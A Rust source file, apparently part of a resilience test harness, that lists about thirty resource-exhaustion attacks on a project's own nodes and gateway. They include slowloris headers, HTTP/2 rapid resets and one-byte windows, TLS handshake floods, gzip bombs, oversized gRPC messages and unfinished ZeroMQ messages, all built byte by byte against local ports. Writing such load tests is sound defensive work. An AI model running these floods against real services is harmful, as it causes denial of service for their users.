//! The attacks: a table, and what each of them sends.

use std::convert::Infallible;
use std::io::Write;
use std::sync::{Arc, LazyLock};

use bytes::Bytes;
use futures::stream::BoxStream;
use futures::{FutureExt, StreamExt, stream};
use hearth_harness::blocks::chain;
use hearth_proto::frame::{Body, Get, GetEntry, PutBlock};
use hearth_proto::limits::{BLOCK_BYTES_MAX, CALL_DEADLINE_MS_MAX, CHAIN_BLOCKS_MAX};
use hearth_proto::{AckLevel, BlockKey, Incarnation, Retention, Urgency};
use http_body_util::StreamBody;
use hyper::body::Frame;
use hyper_util::rt::{TokioExecutor, TokioIo};
use tokio::io::AsyncReadExt;
use tokio::net::TcpListener;
use tokio::sync::oneshot;

use super::connection::{AttackScript, Attacker, HostileConnection, hello};
use super::target::TargetPort::{self, Blocks, Gateway, Grpc, Http, Unix};
use super::target::{COUNT_PATH, Encryption, TargetKind, count_request, post_head};
use TlsUse::{Certified, Off, Unfinished};

const MIB: usize = 1 << 20;
/// Content of bodies and payloads.
static FILLER: [u8; MIB] = [b'{'; MIB];
/// Number of blocks that each connection of [`unread_gets`] puts.
const UNREAD_BLOCKS: usize = 8;
/// The call with the largest messages.
const ENTRIES: &str = "hearth.v1.Raft/StreamEntries";
const REPORT: &str = "hearth.router.v1.Router/ReportMeasurements";

/// The constants of HTTP/2 that the attacks use.
///
/// *Source*: RFC 9113, sections 3.4, 6 and 7.
mod http2 {
    pub(super) const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";
    pub(super) const FRAME_HEAD_BYTES: usize = 9;
    /// Length of one setting: an id of two bytes and a value of four.
    pub(super) const SETTING_BYTES: u8 = 6;

    pub(super) const FRAME_DATA: u8 = 0;
    pub(super) const FRAME_HEADERS: u8 = 1;
    pub(super) const FRAME_RST_STREAM: u8 = 3;
    pub(super) const FRAME_SETTINGS: u8 = 4;

    pub(super) const NO_FLAGS: u8 = 0;
    pub(super) const FLAG_END_STREAM: u8 = 1;
    pub(super) const FLAG_END_HEADERS: u8 = 4;

    pub(super) const SETTING_MAX_CONCURRENT_STREAMS: u16 = 3;
    pub(super) const SETTING_INITIAL_WINDOW_SIZE: u16 = 4;
    pub(super) const SETTING_MAX_FRAME_SIZE: u16 = 5;

    pub(super) const ERROR_CANCEL: u32 = 8;
}

/// One way to exhaust a node or a gateway.
pub(super) struct Attack {
    pub(super) port: TargetPort,
    pub(super) tls: TlsUse,
    pub(super) name: &'static str,
    /// Connections at a time.
    pub(super) connections: usize,
    pub(super) script: AttackScript,
}

impl Attack {
    /// Returns the name in reports, such as `Grpc with TLS: handshake flood`.
    pub(super) fn full_name(&self) -> String {
        let tls = if self.tls == Off { "" } else { " with TLS" };
        format!("{:?}{tls}: {}", self.port, self.name)
    }

    /// Returns the kind of process that the attack needs.
    pub(super) fn target_kind(&self) -> TargetKind {
        let encryption = match self.tls {
            Off => Encryption::Off,
            Unfinished | Certified => Encryption::Tls,
        };
        TargetKind { port: self.port, encryption }
    }
}

/// Whether the node uses TLS, and what the attacker does about it.
#[derive(Clone, Copy, PartialEq, Eq)]
pub(super) enum TlsUse {
    /// Without TLS, the attacker has all permissions.
    Off,
    /// The attacker completes no handshake.
    Unfinished,
    /// The attacker has the certificate of a reader.
    Certified,
}

/// Creates an `Attack` from positional arguments, so that each one fits on a line of [`ATTACKS`].
const fn attack(
    port: TargetPort,
    tls: TlsUse,
    name: &'static str,
    connections: usize,
    script: AttackScript,
) -> Attack {
    Attack { port, tls, name, connections, script }
}

/// All attacks. Each line has the port, the use of TLS, the name, the number of connections, and the script of each
/// connection `c`.
pub(super) const ATTACKS: &[Attack] = &[
    attack(Http, Off, "idle connections", 6_000, |c| c.idle().boxed()),
    attack(Http, Off, "slow headers", 1_500, |c| c.trickle("GET /readyz HTTP/1.1\r\nx: ", b"y").boxed()),
    attack(Http, Off, "unfinished long headers", 2_000, |c| long_headers(c).boxed()),
    attack(Http, Off, "stalled bodies", 200, |c| stalled_body(c).boxed()),
    attack(Http, Off, "large JSON", 8, |c| c.stall_after(&*LARGE_JSON).boxed()),
    attack(Http, Off, "unread answers", 200, |c| c.flood("GET /metrics HTTP/1.1\r\nHost: a\r\n\r\n").boxed()),
    attack(Http, Off, "HTTP/2 window of 1 byte", 200, |c| unread_streams(c).boxed()),
    attack(Http, Off, "HTTP/2 streams that are reset", 16, |c| reset_streams(c).boxed()),
    attack(Http, Off, "stalled publishers", 40, |c| publish(c, &[31]).boxed()),
    attack(Http, Off, "multipart messages of publishers", 200, |c| publish(c, &[1, 1, 1, 2, 26]).boxed()),
    attack(Http, Unfinished, "silent connections", 3_000, |c| c.idle().boxed()),
    attack(Http, Unfinished, "handshake flood", 256, |c| repeat_handshake(c).boxed()),
    attack(Grpc, Off, "idle connections", 6_000, |c| c.idle().boxed()),
    attack(Grpc, Off, "stalled messages", 4, |c| call(c, ENTRIES, stalled_message).boxed()),
    attack(Grpc, Off, "32 MiB, then an empty message", 1, |c| call(c, ENTRIES, two_messages).boxed()),
    attack(Grpc, Off, "empty measures", 1, |c| call(c, REPORT, empty_measures).boxed()),
    attack(Grpc, Off, "unfinished HTTP/2 frames", 4_000, |c| unfinished_frame(c).boxed()),
    attack(Grpc, Certified, "unfinished HTTP/2 frames", 4_000, |c| unfinished_frame(c).boxed()),
    attack(Grpc, Unfinished, "unfinished long handshakes", 6_000, |c| long_handshake(c).boxed()),
    attack(Grpc, Unfinished, "handshake flood", 256, |c| repeat_handshake(c).boxed()),
    attack(Blocks, Off, "idle connections", 6_000, |c| c.stall_after(hello()).boxed()),
    attack(Blocks, Off, "puts of 64 MiB without payload", 200, |c| c.stall_after(large_put()).boxed()),
    attack(Blocks, Off, "slow puts of 64 MiB", 20, |c| c.trickle(large_put(), &FILLER[..1_024]).boxed()),
    attack(Blocks, Off, "unread gets", 200, |c| unread_gets(c).boxed()),
    attack(Blocks, Unfinished, "silent connections", 6_000, |c| c.idle().boxed()),
    attack(Blocks, Unfinished, "handshake flood", 256, |c| repeat_handshake(c).boxed()),
    attack(Unix, Off, "idle connections", 6_000, |c| c.stall_after(b"").boxed()),
    attack(Unix, Off, "unread gets", 200, |c| unread_gets_after_handshake(c).boxed()),
    attack(Gateway, Off, "unfinished long headers", 12_000, |c| long_headers(c).boxed()),
    attack(Gateway, Off, "unfinished HTTP/2 frames", 12_000, |c| unfinished_frame(c).boxed()),
    attack(Gateway, Off, "unfinished gzip bodies", 200, |c| c.stall_after(&*UNFINISHED_GZIP).boxed()),
    attack(Gateway, Off, "long prompts", 8, |c| c.stall_after(&*LONG_PROMPT).boxed()),
];

/// A request with many small values, which need much more memory than their text.
static LARGE_JSON: LazyLock<String> = LazyLock::new(|| {
    // 7 MiB of empty objects, each of which has three bytes with its comma.
    let objects = "{},".repeat(7 * MIB / 3);
    let body = format!("{{\"prefills\":[{objects}{{}}]}}");
    post_head("/v1/report", "", body.len()) + &body
});

/// 60 MiB in about 60 KiB, without the last byte.
static UNFINISHED_GZIP: LazyLock<Vec<u8>> = LazyLock::new(|| {
    let mut encoder = flate2::write::GzEncoder::new(Vec::new(), flate2::Compression::default());
    for _ in 0..60 {
        encoder.write_all(&FILLER).expect("a vector accepts all bytes");
    }
    let body = encoder.finish().expect("a vector accepts all bytes");
    let head = post_head(COUNT_PATH, "x-api-key: greedy\r\nContent-Encoding: gzip\r\n", body.len());
    [head.as_bytes(), &body[..body.len() - 1]].concat()
});

/// A request to count two million tokens.
static LONG_PROMPT: LazyLock<String> = LazyLock::new(|| count_request("greedy", 2 * MIB));

/// Sends an unfinished HTTP header of 15 to 240 KiB, and then stalls. The length doubles from one connection to the next,
/// so that some headers are just below any usual limit.
async fn long_headers(mut connection: HostileConnection) -> Option<()> {
    connection.send("GET /metrics HTTP/1.1\r\nx: ").await?;
    let length = (15 << 10) << (connection.number % 5);
    connection.stall_after(&FILLER[..length]).await
}

/// Sends 7 MiB of an HTTP body that announces 8 MiB, and then stalls.
async fn stalled_body(mut connection: HostileConnection) -> Option<()> {
    connection.request(post_head("/v1/lookup", "", 8 * MIB)).await?;
    for _ in 0..7 {
        connection.send(&FILLER).await?;
    }
    connection.idle().await
}

/// Begins a TLS handshake, and closes the connection as soon as the node has computed its answer.
async fn repeat_handshake(mut connection: HostileConnection) -> Option<()> {
    let attacker = Arc::clone(&connection.attacker);
    let client_hello = attacker.client_hello().await?;
    connection.request(client_hello).await?;
    connection.stream.read_u8().await.ok()?;
    Some(())
}

/// Sends three TLS records of 16 KiB, of a ClientHello that announces nearly 64 KiB, and then stalls.
///
/// *Source*: RFC 8446, sections 4 and 5.1.
async fn long_handshake(connection: HostileConnection) -> Option<()> {
    // The type "handshake", the version 3.1, and the length 0x4000.
    let record_head: &[u8] = &[22, 3, 1, 0x40, 0];
    // The type "ClientHello", and the length 0xff00.
    let message_head: &[u8] = &[1, 0, 0xff, 0];
    let filler = &FILLER[..(16 << 10) - message_head.len()];
    let record = [record_head, message_head, filler].concat();
    connection.stall_after(record.repeat(3)).await
}

/// Returns the head of an HTTP/2 frame whose payload has `payload_bytes`.
///
/// *Source*: RFC 9113, section 4.1.
fn http2_frame_head(kind: u8, flags: u8, stream: u32, payload_bytes: u32) -> Vec<u8> {
    // The length has 24 bits.
    let mut head = payload_bytes.to_be_bytes()[1..].to_vec();
    head.extend([kind, flags]);
    head.extend(stream.to_be_bytes());
    head
}

fn http2_frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
    let mut frame = http2_frame_head(kind, flags, stream, payload.len() as u32);
    frame.extend_from_slice(payload);
    frame
}

/// Begins HTTP/2 with a flow-control window of one byte for each stream, and returns the server's value of the setting
/// `wanted_id`. Returns `None` if the connection fails, or if the server does not send that setting.
async fn exchange_http2_settings(connection: &mut HostileConnection, wanted_id: u16) -> Option<u32> {
    let mut small_window = http2::SETTING_INITIAL_WINDOW_SIZE.to_be_bytes().to_vec();
    small_window.extend(1_u32.to_be_bytes());
    let settings = http2_frame(http2::FRAME_SETTINGS, http2::NO_FLAGS, 0, &small_window);
    connection.send([http2::PREFACE, &settings].concat()).await?;

    // The first frame of a server has its settings. They are few, so the last byte of the length is enough.
    let mut head = [0; http2::FRAME_HEAD_BYTES];
    connection.stream.read_exact(&mut head).await.ok()?;
    let setting_count = head[2] / http2::SETTING_BYTES;

    let mut wanted_value = None;
    for _ in 0..setting_count {
        let id = connection.stream.read_u16().await.ok()?;
        let value = connection.stream.read_u32().await.ok()?;
        if id == wanted_id && wanted_value.is_none() {
            wanted_value = Some(value);
        }
    }
    wanted_value
}

/// Returns the ids of the first `count` streams that a client opens, which are odd.
fn client_stream_ids(count: u32) -> impl Iterator<Item = u32> {
    (1..2 * count).step_by(2)
}

/// Returns a complete HTTP/2 request for the metrics.
fn metrics_request(stream: u32) -> Vec<u8> {
    // In HPACK (RFC 7541): the method GET, the scheme http, the path /metrics and the authority "a".
    let headers = b"\x82\x86\x04\x08/metrics\x01\x01a";
    http2_frame(http2::FRAME_HEADERS, http2::FLAG_END_STREAM | http2::FLAG_END_HEADERS, stream, headers)
}

/// Requests the metrics on as many HTTP/2 streams as the server allows, and then idles. Each stream has a window of one
/// byte, so the server cannot send the answers and has to keep them.
async fn unread_streams(mut connection: HostileConnection) -> Option<()> {
    let stream_count =
        exchange_http2_settings(&mut connection, http2::SETTING_MAX_CONCURRENT_STREAMS).await?;
    for stream in client_stream_ids(stream_count) {
        connection.request(metrics_request(stream)).await?;
    }
    connection.idle().await
}

/// Requests the metrics on as many streams as the server allows, cancels each at once, and closes the connection.
async fn reset_streams(mut connection: HostileConnection) -> Option<()> {
    let stream_count =
        exchange_http2_settings(&mut connection, http2::SETTING_MAX_CONCURRENT_STREAMS).await?;
    for stream in client_stream_ids(stream_count) {
        connection.request(metrics_request(stream)).await?;
        let reset =
            http2_frame(http2::FRAME_RST_STREAM, http2::NO_FLAGS, stream, &http2::ERROR_CANCEL.to_be_bytes());
        connection.send(reset).await?;
    }
    Some(())
}

/// Sends all but one byte of the largest HTTP/2 frame that the server allows, up to 1 MiB, and then stalls.
async fn unfinished_frame(mut connection: HostileConnection) -> Option<()> {
    let frame_bytes_max = exchange_http2_settings(&mut connection, http2::SETTING_MAX_FRAME_SIZE).await?;
    let payload_bytes = frame_bytes_max.min(MIB as u32);
    connection.send(http2_frame_head(http2::FRAME_DATA, http2::NO_FLAGS, 1, payload_bytes)).await?;
    connection.stall_after(&FILLER[1..payload_bytes as usize]).await
}

/// The start of a gRPC message whose field 1 has 31 MiB: the prefix of five bytes with the length of the message, the
/// tag of the field, and its length.
const LARGE_MESSAGE: &[u8] = &[0, 1, 0xf0, 0, 5, 0x0a, 0x80, 0x80, 0xc0, 0x0f];
/// A complete gRPC message without any field.
const EMPTY_MESSAGE: &[u8] = &[0; 5];

/// What an attacker sends in one gRPC call.
struct CallBody {
    parts: Vec<Bytes>,
    /// Whether the stream ends after the parts. Otherwise it stays open.
    ends_stream: bool,
}

/// Returns a call body that announces a message of 31 MiB, sends 1 MiB of it, and leaves the stream open.
fn stalled_message() -> CallBody {
    CallBody { parts: vec![LARGE_MESSAGE.into(), Bytes::from_static(&FILLER)], ends_stream: false }
}

/// Returns a call body with a complete message of 31 MiB and an empty message, which leaves the stream open. The server
/// keeps the first message while it waits for the end of the stream.
fn two_messages() -> CallBody {
    let mut parts = vec![LARGE_MESSAGE.into()];
    parts.extend(vec![Bytes::from_static(&FILLER); 31]);
    parts.push(EMPTY_MESSAGE.into());
    CallBody { parts, ends_stream: false }
}

/// Returns a report with 30 MiB of empty measures. They have two bytes each, and far more when they are decoded.
fn empty_measures() -> CallBody {
    const MESSAGE_MIB: usize = 30;
    // The tag of the repeated field 6 with the wire type 2, and the length 0.
    const EMPTY_ELEMENT: [u8; 2] = [(6 << 3) | 2, 0];

    // The message is not compressed.
    let mut prefix = vec![0];
    prefix.extend(((MESSAGE_MIB * MIB) as u32).to_be_bytes());
    let one_mib = Bytes::from(EMPTY_ELEMENT.repeat(MIB / EMPTY_ELEMENT.len()));

    let mut parts = vec![prefix.into()];
    parts.extend(vec![one_mib; MESSAGE_MIB]);
    CallBody { parts, ends_stream: true }
}

/// Starts gRPC calls of the method `path` until the connection fails, each with a body from `new_body`. A call starts as
/// soon as the previous one has sent its parts. No answer is awaited, so unfinished calls accumulate in the server.
async fn call(connection: HostileConnection, path: &str, new_body: fn() -> CallBody) -> Option<()> {
    let HostileConnection { stream, attacker, .. } = connection;
    let handshake = hyper::client::conn::http2::handshake(TokioExecutor::new(), TokioIo::new(stream));
    let (mut sender, driver) = handshake.await.ok()?;
    tokio::spawn(driver);

    loop {
        let (sending_guard, has_sent) = oneshot::channel();
        let frames = body_frames(new_body(), Arc::clone(&attacker), sending_guard);
        let request = hyper::Request::post(format!("http://localhost/{path}"))
            .header("content-type", "application/grpc")
            .body(StreamBody::new(frames))
            .ok()?;

        sender.ready().await.ok()?;
        attacker.count_requests(1);
        tokio::spawn(sender.send_request(request));
        // The guard sends nothing, so this returns an error when it is dropped.
        let _dropped = has_sent.await;
    }
}

/// Turns `body` into a stream of HTTP frames, and counts their bytes for `attacker` as they are taken. The stream drops
/// `sending_guard` after the last part, or when the call is dropped, which lets `call` start the next call.
fn body_frames(
    body: CallBody,
    attacker: Arc<Attacker>,
    sending_guard: oneshot::Sender<()>,
) -> BoxStream<'static, Result<Frame<Bytes>, Infallible>> {
    let frames = stream::iter(body.parts).map(move |part| {
        // This closure owns the guard, and `chain` drops the closure after the last part.
        let _owned = &sending_guard;
        attacker.count_sent_bytes(part.len());
        Ok(Frame::data(part))
    });
    if body.ends_stream {
        frames.chain(stream::empty()).boxed()
    } else {
        frames.chain(stream::pending()).boxed()
    }
}

/// Registers an engine whose KV events come from a listener of the attacker. Sends each subscriber that connects a message
/// with parts of the sizes in `parts_mib` and never its last part, so that the message cannot be completed.
async fn publish(mut registration: HostileConnection, parts_mib: &[usize]) -> Option<()> {
    let listener = TcpListener::bind("127.0.0.1:0").await.ok()?;
    let port = listener.local_addr().ok()?.port();
    let body = serde_json::json!({
        "endpoint": format!("tcp://127.0.0.1:{port}"), "type": "vLLM", "model_name": "m", "block_size": 16,
        "instance_id": port.to_string(), "dp_rank": 0,
    });
    let body = body.to_string();
    registration.request(post_head("/register", "", body.len()) + &body).await?;

    // The node connects as a subscriber. Each of its connections receives the same message.
    loop {
        let (stream, _peer) = listener.accept().await.ok()?;
        let attacker = Arc::clone(&registration.attacker);
        let connection = HostileConnection { stream: Box::new(stream), attacker, number: 0 };
        unfinished_multipart_message(connection, parts_mib).await;
    }
}

/// Sends the handshake of a ZeroMQ publisher and parts of these sizes in MiB, each of which announces another part.
async fn unfinished_multipart_message(mut connection: HostileConnection, parts_mib: &[usize]) -> Option<()> {
    /// The flags of a frame that has a length of eight bytes and is not the last one of its message.
    const LONG_AND_MORE: u8 = 3;

    connection.request(publisher_handshake()).await?;
    for &part_mib in parts_mib {
        let mut head = vec![LONG_AND_MORE];
        head.extend(((part_mib * MIB) as u64).to_be_bytes());
        connection.send(head).await?;
        for _ in 0..part_mib {
            connection.send(&FILLER).await?;
        }
    }
    connection.idle().await
}

/// Returns all that a ZeroMQ publisher sends before its first message.
///
/// *Source*: <https://rfc.zeromq.org/spec/23/>.
fn publisher_handshake() -> Vec<u8> {
    let mut bytes = b"\xff\0\0\0\0\0\0\0\0\x7f\x03\0NULL".to_vec();
    bytes.resize(64, 0);
    bytes.extend_from_slice(b"\x04\x19\x05READY\x0bSocket-Type\0\0\0\x03PUB");
    bytes
}

/// Returns a frame of the block protocol without its payload, which the caller sends or withholds.
fn frame(request_id: u64, body: &Body, payload_bytes: usize) -> Vec<u8> {
    let mut bytes = Vec::new();
    body.encode(request_id, payload_bytes as u32, &mut bytes);
    bytes
}

/// Returns a request that puts a block into host memory. It has the longest deadline, so that the node waits for its
/// payload as long as possible.
fn put(key: BlockKey, crc32: u32) -> Body {
    Body::PutBlock(PutBlock {
        index: 0,
        ack: AckLevel::Host,
        is_overflow: false,
        retention: Retention::default(),
        depth: 0,
        deadline_ms: CALL_DEADLINE_MS_MAX as u32,
        key,
        crc32,
    })
}

/// Returns the handshake and the put of the largest block, without its payload.
fn large_put() -> Vec<u8> {
    let put = put(BlockKey([1; 32]), 0);
    [hello(), frame(1, &put, BLOCK_BYTES_MAX)].concat()
}

/// Puts [`UNREAD_BLOCKS`] blocks that no other connection uses, and requests each of them many times without reading the
/// answers, so that the node cannot evict the blocks. Never returns while the connection accepts the requests.
async fn unread_gets(mut connection: HostileConnection) -> Option<()> {
    connection.send(hello()).await?;
    unread_gets_after_handshake(connection).await
}

/// Attacks like [`unread_gets`], on a connection whose handshake is finished.
async fn unread_gets_after_handshake(mut connection: HostileConnection) -> Option<()> {
    // The seeds of the normal traffic count up from zero.
    let chain = chain(u64::MAX - connection.number, UNREAD_BLOCKS);
    let crc32 = crc32fast::hash(&FILLER);

    let mut entries = Vec::new();
    let mut request_id = 0;
    for &key in chain.keys() {
        request_id += 1;
        connection.request(frame(request_id, &put(key, crc32), MIB)).await?;
        connection.send(&FILLER).await?;

        entries.push(GetEntry { key, capacity: MIB as u32 });
        let get = Get {
            deadline_ms: CALL_DEADLINE_MS_MAX as u32,
            urgency: Urgency::Urgent,
            incarnation: Incarnation(0),
            // The last get has as many entries as a chain can have blocks.
            entries: entries.repeat(CHAIN_BLOCKS_MAX / UNREAD_BLOCKS),
        };
        request_id += 1;
        connection.request(frame(request_id, &Body::Get(get), 0)).await?;
    }
    std::future::pending().await
}
